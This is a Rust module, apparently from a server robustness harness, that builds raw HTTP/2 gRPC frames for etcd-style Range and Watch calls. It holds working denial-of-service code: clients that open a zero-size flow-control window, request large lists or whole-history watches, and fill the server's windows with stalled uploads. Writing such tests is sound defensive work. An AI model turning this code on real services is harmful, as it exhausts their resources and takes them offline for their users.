//! Attacks by clients that do not read answers, or do not finish requests.

use super::attacker::{Counters, Stream};
use super::frames::{
    DATA, END_HEADERS, END_STREAM, HEADERS, INITIAL_WINDOW_SIZE, PAYLOAD_BYTES_MAX, SETTINGS,
    WINDOW_UPDATE, call, frame, hello, message, number, split, stream,
};
use super::slow_clients::read_to_end;
use std::time::Duration;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::time::timeout;

/// Calls on each connection: their answers are several times larger than the server's limit.
const CALLS: u32 = 100;
/// The default window of a stream and of a connection (RFC 9113, 6.9.2).
const WINDOW_BYTES: usize = (64 << 10) - 1;
/// How long the server has to send larger windows.
const WINDOWS_WAIT: Duration = Duration::from_millis(300);
/// `RangeRequest { key: "siege/", range_end: "siege0" }`.
const FILLED: &[u8] = b"\x0a\x06siege/\x12\x06siege0";
/// `WatchRequest { create_request { key: "\0", range_end: "\0", start_revision: 1 } }`.
const WATCH: &[u8] = b"\x0a\x08\x0a\x01\0\x12\x01\0\x18\x01";

/// Lists of a few MiB, with a window of 0.
pub(super) async fn lists(counters: &Counters, connection: Stream) {
    let calls = (0..CALLS).map(|n| {
        let mut piece = frame(HEADERS, END_HEADERS, stream(n), &call("/etcdserverpb.KV/Range"));
        piece.extend(frame(DATA, END_STREAM, stream(n), &message(FILLED)));
        piece
    });
    stuck(counters, connection, std::iter::once(hello(Some(0))).chain(calls)).await;
}

/// Watches of the whole history, with a window of 0.
pub(super) async fn watches(counters: &Counters, connection: Stream) {
    let calls = (0..CALLS).map(|n| {
        let mut piece = frame(HEADERS, END_HEADERS, stream(n), &call("/etcdserverpb.Watch/Watch"));
        piece.extend(frame(DATA, 0, stream(n), &message(WATCH)));
        piece
    });
    stuck(counters, connection, std::iter::once(hello(Some(0))).chain(calls)).await;
}

/// Watches whose answers cannot be sent, so that the server stops reading their requests: as many
/// bytes as its windows allow.
pub(super) async fn uploads(counters: &Counters, mut connection: Stream) {
    if connection.write_all(&hello(Some(0))).await.is_err() {
        return;
    }
    let mut received = Vec::new();
    let _ = timeout(WINDOWS_WAIT, connection.read_to_end(&mut received)).await;
    let (of_stream, of_connection) = windows(&received);
    let watch = message(WATCH);
    let filler = watch.repeat(PAYLOAD_BYTES_MAX / watch.len());
    let frames = of_stream / filler.len();
    let streams = of_connection / (frames * filler.len()).max(1);
    let calls = (0..u32::try_from(streams).unwrap_or_default()).map(|n| {
        let mut piece = frame(HEADERS, END_HEADERS, stream(n), &call("/etcdserverpb.Watch/Watch"));
        for _ in 0..frames {
            piece.extend(frame(DATA, 0, stream(n), &filler));
        }
        piece
    });
    stuck(counters, connection, calls).await;
}

/// The windows of a stream and of the connection, from the server's first frames.
fn windows(bytes: &[u8]) -> (usize, usize) {
    let mut of_stream = WINDOW_BYTES;
    let mut of_connection = WINDOW_BYTES;
    for (head, payload) in split(bytes) {
        match (head[3], &head[5..9]) {
            (WINDOW_UPDATE, [0, 0, 0, 0]) => of_connection += number(payload),
            (SETTINGS, _) => {
                for setting in payload.chunks_exact(6) {
                    if setting[..2] == INITIAL_WINDOW_SIZE.to_be_bytes() {
                        of_stream = number(&setting[2..]);
                    }
                }
            }
            _ => {}
        }
    }
    (of_stream, of_connection)
}

/// Sends pieces and then waits, with windows of 0 for all answers.
async fn stuck(counters: &Counters, connection: Stream, pieces: impl Iterator<Item = Vec<u8>>) {
    let (mut read, mut write) = tokio::io::split(connection);
    tokio::join!(counters.send(&mut write, pieces), read_to_end(&mut read));
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn windows_are_read_from_the_frames_of_a_server() {
        assert_eq!(windows(&[]), (WINDOW_BYTES, WINDOW_BYTES));
        let setting = [0, 4, 0, 1, 0, 0];
        let frames = [
            frame(SETTINGS, 0, 0, &setting),
            frame(SETTINGS, 1, 0, &[]),
            frame(WINDOW_UPDATE, 0, 0, &1_000_u32.to_be_bytes()),
            frame(WINDOW_UPDATE, 0, 1, &1_000_u32.to_be_bytes()),
        ];
        assert_eq!(windows(&frames.concat()), (65_536, WINDOW_BYTES + 1_000));
    }
}
